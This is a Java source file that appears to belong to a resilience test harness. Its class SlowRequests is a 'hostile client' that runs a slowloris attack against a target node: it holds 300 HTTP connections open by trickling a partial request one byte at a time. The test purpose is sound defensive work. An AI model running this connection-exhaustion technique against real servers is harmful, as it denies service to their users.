package dev.coordinator.system.hostile;

import java.io.IOException;
import java.nio.charset.StandardCharsets;

/** Sends HTTP requests one byte at a time, on many connections (slowloris). */
public final class SlowRequests implements HostileClient {

    private static final int CONNECTIONS = 300;
    private static final int BYTES = 20;

    @Override
    public void commit(TargetNode targetNode) throws IOException {
        byte[] begin = "GET /livez HTTP/1.1\r\nHost: localhost\r\nX: ".getBytes(StandardCharsets.US_ASCII);
        try (ConnectionGroup slow = new ConnectionGroup(CONNECTIONS, targetNode.http(), begin)) {
            for (int i = 0; i < BYTES; i++) {
                slow.send(new byte[] {(byte) (97 + i)});
            }
        }
    }
}
